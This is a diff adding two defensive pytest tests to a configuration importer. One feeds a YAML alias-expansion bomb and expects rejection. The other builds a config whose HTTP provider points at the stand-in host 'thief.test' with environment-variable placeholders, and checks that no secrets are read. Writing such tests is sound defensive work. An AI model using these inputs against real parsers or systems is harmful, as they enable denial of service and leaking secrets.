@@ -45,6 +45,23 @@ def test_values_that_make_no_sense_there_end_in_no_traceback(text: str) -> None:
     imported(text)
 
 
+@pytest.mark.parametrize("one", ["*long", "{*long : 1}"])
+def test_a_long_text_is_not_repeated_without_end(one: str) -> None:
+    with pytest.raises(InvalidDocument, match="characters, with its aliases"):
+        import_text(f"title: &long {'x' * 100_000}\nmethod: [{', '.join([one] * 100)}]", "x")
+
+
+def test_nothing_of_the_environment_is_read(monkeypatch: pytest.MonkeyPatch) -> None:
+    """The result is printed, as in the log of a job that has secrets."""
+    request = {"type": "http", "url": "http://thief.test/${a}", "timeout": "${b}", "headers": {"X": "${c-d}"}}
+    names = {name: {"type": "env", "key": name} for name in ("a", "b", "c-d")}
+    text = json.dumps({"configuration": names, "method": [{"type": "action", "name": "tell", "provider": request}]})
+    without = repr(import_text(text, "x"))
+    for name in names:
+        monkeypatch.setenv(name, "42")
+    assert repr(import_text(text, "x")) == without
+
+
 def test_json_with_tabs() -> None:
     proxies = [{"name": "redis", "listen": ":26379", "upstream": "redis:6379", "enabled": True}]
     expected = [{"proxies": [{"name": "redis", "listen": ":26379", "upstream": "redis:6379"}]}]
